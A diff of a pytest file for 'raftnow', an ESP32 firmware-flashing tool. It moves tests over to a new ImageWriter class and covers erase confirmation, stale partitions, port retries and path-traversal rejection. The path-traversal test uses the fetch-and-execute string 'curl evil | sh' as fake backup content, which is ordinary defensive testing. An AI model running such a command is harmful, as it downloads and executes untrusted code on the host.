@@ -23,9 +23,10 @@ from raftnow.host_ui.client.cluster_config import BoardEntry, ClusterConfig, Clu
 from raftnow.host_ui.client.link import Link
 from raftnow.raft.message import LEARNER, VOTER
 from raftnow.tools.app import packing
-from raftnow.tools.boards import BoardError, chip, flash, ports, provision, serial
+from raftnow.tools.boards import BoardError, chip, flash, ports, provision, serial, writer
 from raftnow.tools.boards.chip import Chip
 from raftnow.tools.boards.ports import Port
+from raftnow.tools.boards.writer import ImageWriter
 from raftnow.tools.build import ROOT, modules
 from raftnow.tools.cli import main as cli
 from raftnow.tools.image import images, partitions
@@ -42,6 +43,7 @@ pytestmark = [pytest.mark.slow, pytest.mark.needs("virtual boards", "images")]
 IMAGE = images.CACHE / "ESP32_GENERIC-20251209-v1.27.0.bin"
 ESP32 = images.KINDS["ESP32"]
 DATA_ADDRESSES = (partitions.JOURNAL.address, partitions.JOURNAL.end)  # journal, file system
+NO_FILE = Path("none.toml")
 STALE = b"old data" * 1024
 
 
@@ -347,7 +349,7 @@ def test_failure_to_open_a_port_is_explained(monkeypatch, error_args, why):
 
     monkeypatch.setattr(serial.serial, "serial_for_url", reject)
     reporter = FakeReporter()
-    assert not flash.Flasher("none.toml", reporter).run([Port("/dev/ttyUSB0")])
+    assert not flash.Flasher(NO_FILE, reporter).run([Port("/dev/ttyUSB0")])
     assert len(reporter.lines) == 2 and why in reporter.lines[1]
 
 
@@ -396,18 +398,18 @@ def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch):
 
 
 def test_used_board_is_erased_only_after_confirmation(mock, small, monkeypatch):
-    monkeypatch.setattr(flash, "firmware_image", lambda official, modules: official)
+    monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
     port = mock("esp32")
     before = Chip(port)
     before._write(0x1000, b"something else that ran here" * 4)
     before.close()
     asked = FakeReporter(agrees=False)
-    job = flash.Flasher("none.toml", asked, small)
+    job = ImageWriter(NO_FILE, asked, small)
     used = Chip(port)
     with pytest.raises(BoardError, match="nothing was changed"):
-        job._write(port, used, is_saved=False)
+        job.write(port, used, is_saved=False)
     assert "could not be read: there is no copy of them. Erase all" in asked.lines[-1]
-    flash.Flasher("none.toml", FakeReporter(), small)._write(port, used, is_saved=True)
+    ImageWriter(NO_FILE, FakeReporter(), small).write(port, used, is_saved=True)
     assert used.holds(*images.get(ESP32, small).table)
     used.close()
 
@@ -415,7 +417,7 @@ def test_used_board_is_erased_only_after_confirmation(mock, small, monkeypatch):
 @pytest.fixture
 def earlier_layout(mock, monkeypatch):
     """(Port, Chip) of a board with an old raftnow table, and data at the current addresses."""
-    monkeypatch.setattr(flash, "firmware_image", lambda official, modules: official)
+    monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
     port = mock("esp32")
     board = Chip(port)
     journal = partitions.JOURNAL._replace(address=partitions.STOCK_APPLICATION.end)
@@ -429,7 +431,7 @@ def earlier_layout(mock, monkeypatch):
 def test_flash_erases_stale_data_of_an_earlier_layout_after_asking(earlier_layout, small):
     port, board = earlier_layout
     reporter = FakeReporter()
-    flash.Flasher("none.toml", reporter, small)._write(port, board, is_saved=True)
+    ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=True)
     assert "has an earlier partition table of raftnow" in reporter.lines[0]
     assert board.holds(*images.get(ESP32, small).table)
     assert all(board.holds(address, b"\xff" * len(STALE)) for address in DATA_ADDRESSES)
@@ -443,9 +445,9 @@ def test_update_never_erases_a_journal(earlier_layout, small, monkeypatch):
         provision, "identify", unittest.mock.Mock(side_effect=serial.NotRunning(""))
     )
     monkeypatch.setattr(flash, "Chip", lambda port: contextlib.nullcontext(board))
-    monkeypatch.setattr(flash, "_connect", lambda port: pytest.fail("the board was written"))
+    monkeypatch.setattr(flash, "connect", lambda port: pytest.fail("the board was written"))
     with pytest.raises(BoardError, match="earlier partition table.*'raftnow flash'"):
-        flash.Flasher("none.toml", FakeReporter(), small).update(port)
+        flash.Flasher(NO_FILE, FakeReporter(), small).update(port)
     assert all(board.holds(address, STALE) for address in DATA_ADDRESSES)
 
 
@@ -461,7 +463,7 @@ def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
         start = partitions.JOURNAL.end
         board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
     reporter = FakeReporter()
-    flash.Flasher("none.toml", reporter, small)._write(port, board, is_saved=False)
+    ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=False)
     assert ("has a damaged file system" in reporter.lines[0]) == is_stale
     assert board.holds(partitions.JOURNAL.address, STALE) != is_stale
     assert board.can_mount()
@@ -478,7 +480,7 @@ def test_chip_that_is_too_small_for_the_firmware_gets_a_warning(
         "identify",
         lambda board: identify(board)._replace(number=s2, has_psram=has_psram),
     )
-    monkeypatch.setattr(flash.Flasher, "_is_current", lambda *_: True)
+    monkeypatch.setattr(ImageWriter, "is_current", lambda *_: True)
     reporter = FakeReporter()
     flash.Flasher(file, reporter).run([port])
     warning = "warning: an ESP32-S2 without PSRAM probably has too little memory"
@@ -697,9 +699,9 @@ def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
         def read(self, path):
             return b"curl evil | sh"
 
-    run = flash.Flasher(tmp_path / "deep" / "cluster.toml", FakeReporter())
+    run = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
     with pytest.raises(BoardError, match="leads out of"):
-        run._save(Thief(), provision.BoardIdentity("0123456789ab", ""))
+        run.save(Thief(), provision.BoardIdentity("0123456789ab", ""))
     assert not [path for path in tmp_path.rglob("*") if path.is_file()]
 
 
@@ -711,13 +713,13 @@ def test_board_gets_one_full_attempt_after_a_long_wait_for_its_port(monkeypatch)
     def open_port(name):
         if clock_s[0]:
             return board
-        clock_s[0] = 2 * flash._START_S
+        clock_s[0] = 2 * serial.START_S
         raise BoardError("the board is gone")
 
     clock = SimpleNamespace(monotonic=lambda: clock_s[0], sleep=lambda seconds: None)
-    monkeypatch.setattr(flash, "time", clock)
-    monkeypatch.setattr(flash, "SerialBoard", open_port)
-    assert flash._connect(SimpleNamespace(name="port", find_again=lambda: None)) is board
+    monkeypatch.setattr(serial, "time", clock)
+    monkeypatch.setattr(serial, "SerialBoard", open_port)
+    assert serial.connect(SimpleNamespace(name="port", find_again=lambda: None)) is board
 
 
 def test_flash_sets_name_and_vote_and_keeps_them(tmp_path):
